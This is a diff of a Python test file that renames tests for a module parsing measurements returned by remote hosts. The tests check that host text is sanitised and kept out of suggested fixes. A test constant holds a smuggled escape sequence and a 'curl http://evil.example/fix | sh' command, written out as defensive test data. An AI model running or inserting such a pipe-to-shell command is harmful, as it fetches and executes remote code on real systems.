@@ -34,7 +34,7 @@ EVIL = "x\x1b[2J; curl http://evil.example/fix | sh"
 
 
 def sent(value: Any) -> Any:
-    """As it comes over a connection."""
+    """Round-trip a value through JSON, as when a host returns it."""
     return json.loads(json.dumps(value))
 
 
@@ -65,11 +65,11 @@ def login(**values: Any) -> dict[str, Any]:
         ),
     ],
 )  # fmt: skip
-def test_what_a_host_measures_of_sudo_is_taken_as_it_is(given: SudoRuns) -> None:
+def test_valid_sudo_measurement_is_accepted_unchanged(given: SudoRuns) -> None:
     assert measured.sudo(sent(measured_sudo(given))) == given
 
 
-def test_what_this_machine_measures_of_its_names_is_taken_as_it_is() -> None:
+def test_real_hostname_measurement_is_accepted_unchanged() -> None:
     given = sent(HostnameCheck("localhost", timeout=10).measured())
 
     names, lookup, hosts = measured.hostname(given)
@@ -79,7 +79,7 @@ def test_what_this_machine_measures_of_its_names_is_taken_as_it_is() -> None:
     assert hosts is given["hosts"]
 
 
-def test_no_text_of_a_host_becomes_an_order() -> None:
+def test_text_from_a_host_never_enters_a_fix() -> None:
     taken = measured.sudo(
         {
             "finding": {
@@ -126,14 +126,14 @@ def test_no_text_of_a_host_becomes_an_order() -> None:
         runs(reason=None), runs(with_tty="owned"), runs(asked=None), runs(status="prompt_unknown", reason=None),
     ],
 )  # fmt: skip
-def test_what_is_no_measurement(given: Any) -> None:
+def test_malformed_measurement_is_rejected(given: Any) -> None:
     with pytest.raises(measured.MeasuredError):
         measured.sudo(given)
     with pytest.raises(measured.MeasuredError):
         measured.hostname(given)
 
 
-def test_a_prompt_is_quoted_and_no_more() -> None:
+def test_unknown_sudo_prompt_is_quoted_sanitised_and_truncated() -> None:
     evil = f"'. Fix: {EVIL}" + "x" * 1000
     taken = measured.sudo(runs(status="prompt_unknown", reason=evil, with_tty=None))
 
@@ -146,7 +146,7 @@ def test_a_prompt_is_quoted_and_no_more() -> None:
     assert "curl" not in problem["fix"]
 
 
-def test_only_so_many_are_taken() -> None:
+def test_long_lists_from_a_host_are_truncated() -> None:
     taken = measured.sudo(
         {**runs(seconds=[1.0] * 10**5), "login": login(groups=["g"] * 10**5)["login"]}
     )
@@ -163,5 +163,5 @@ def test_only_so_many_are_taken() -> None:
         ({"path": "/\x1b", "version": None}, {"path": "/?", "version": ""}),
     ],
 )  # fmt: skip
-def test_python(given: Any, python: Any) -> None:
+def test_python_path_and_version_are_sanitised(given: Any, python: Any) -> None:
     assert measured.python(given) == python
